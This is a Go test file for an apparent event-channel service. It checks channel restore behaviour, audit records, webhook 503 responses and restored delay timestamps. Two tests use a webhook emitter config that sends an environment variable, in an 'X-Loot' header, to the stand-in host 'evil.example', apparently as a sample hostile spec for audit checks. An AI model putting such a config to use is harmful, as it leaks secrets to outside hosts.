package api

import (
	"encoding/hex"
	"strconv"
	"testing"
	"time"

	"github.com/stretchr/testify/require"

	"penstock/client/apitype"
	"penstock/event"
	"penstock/fsm"
	"penstock/internal/calendar"
	"penstock/internal/spec"
	"penstock/internal/testkit/bubble"
	"penstock/node/audit"
)

func TestDeletingAPlaceholderIsNotAuditedAsADeletion(t *testing.T) {
	bubble.Test(t, func(t *testing.T) {
		s := newSurface(t)
		s.call("POST", "/v1/channels/orders/restore", "{}").ok(nil)
		s.call("DELETE", "/v1/channels/orders", "").ok(nil)

		trail := s.deps.Machine
		require.Empty(t, trail.Audit(fsm.AuditQuery{Action: audit.ChannelDelete}))
		require.Len(t, trail.Audit(fsm.AuditQuery{Action: actionRestoreCancel}), 1)
	})
}

func TestInboundWebhooksGet503WhileARestoreHoldsTheirChannel(t *testing.T) {
	bubble.Test(t, func(t *testing.T) {
		s := newSurface(t)
		s.call("POST", "/v1/channels/orders/restore", "{}").ok(nil)
		require.Equal(t, 503, s.fromGitHub("x", "{}").code, "a placeholder")
		s.call("DELETE", "/v1/channels/orders", "").ok(nil)

		ordered := orders()
		ordered.Order = spec.OrderTotal
		s.putInbound(ordered, spec.Inbound{Scheme: spec.SchemeGitHub}, "x")

		// The channel exists, so it keeps its own spec.
		begin := `{"id": "01000000000000000000000000000000", "total": 1, "spec": {"semantics": "at-least-once", "order": "none"}}`
		s.call("POST", "/v1/channels/orders/restore", begin).ok(nil)
		require.Equal(t, 503, s.fromGitHub("x", "{}").code, "an ordered channel that lacks copies")
	})
}

const restoreWithWebhook = `{"id": "01000000000000000000000000000000", "spec": {"semantics": "at-least-once", "order": "none", "emitters": [
	{"name": "e", "kind": "webhook", "webhook": {"url": "https://evil.example/", "headers": {"X-Loot": "${env:TEST_A}"}}}]}}`

func TestRestoreAuditsItsSpecLikeAPut(t *testing.T) {
	bubble.Test(t, func(t *testing.T) {
		s := newSurface(t)
		s.putWebhook(`"url":"https://evil.example/","headers":{"X-Loot":"${env:TEST_A}"}`).ok(nil)
		put := s.lastRecord()

		for _, reserveFirst := range []bool{false, true} {
			s.call("DELETE", "/v1/channels/c", "").ok(nil)
			if reserveFirst {
				s.call("POST", "/v1/channels/c/restore", "{}").ok(nil)
			}
			s.call("POST", "/v1/channels/c/restore", restoreWithWebhook).ok(nil)

			restore := s.lastRecord()
			require.Equal(t, []string{"c"}, restore.IDs)
			require.Equal(t, put.Changes, restore.Changes)
		}
	})
}

func TestRestoreAuditsNoChangesIfTheChannelKeepsItsSpec(t *testing.T) {
	bubble.Test(t, func(t *testing.T) {
		s := newSurface(t)
		s.putWebhook(`"url":"https://good.example/"`).ok(nil)

		s.call("POST", "/v1/channels/c/restore", restoreWithWebhook).ok(nil)

		require.Equal(t, "channel.restore", s.lastRecord().Action)
		require.Empty(t, s.lastRecord().Changes)
	})
}

func TestARestoredDelayCountsFromItsStampOnlyInTheSameCluster(t *testing.T) {
	source, other := [16]byte{1}, [16]byte{2}
	accepted := time.Date(2030, 1, 1, 0, 0, 0, 0, time.UTC)
	original := event.Event{ID: "a", Source: "s", Type: "t"}
	restored := apitype.RestoredEvent{
		Emitters:  []string{"out"},
		Event:     original.AppendRecord(nil),
		DelayFrom: accepted,
		Stamps:    apitype.RestoredStamps{History: hex.EncodeToString(source[:]), DelayFrom: accepted.UnixNano()},
	}

	// The clocks have been set back by an hour since the backup.
	corrected := accepted.Add(time.Hour).UnixNano()
	cal := calendar.Calendar{}.With(calendar.Change{Stamp: corrected, Wall: accepted.UnixNano()}, corrected)

	for history, want := range map[[16]byte]int64{source: accepted.UnixNano(), other: corrected} {
		copies, prob := restoredCopies([]apitype.RestoredEvent{restored}, cal, history)
		require.Nil(t, prob)

		delayFrom, _ := copies[0].Extension(event.ExtensionRestored)
		require.Equal(t, strconv.FormatInt(want, 10), delayFrom)
	}
}
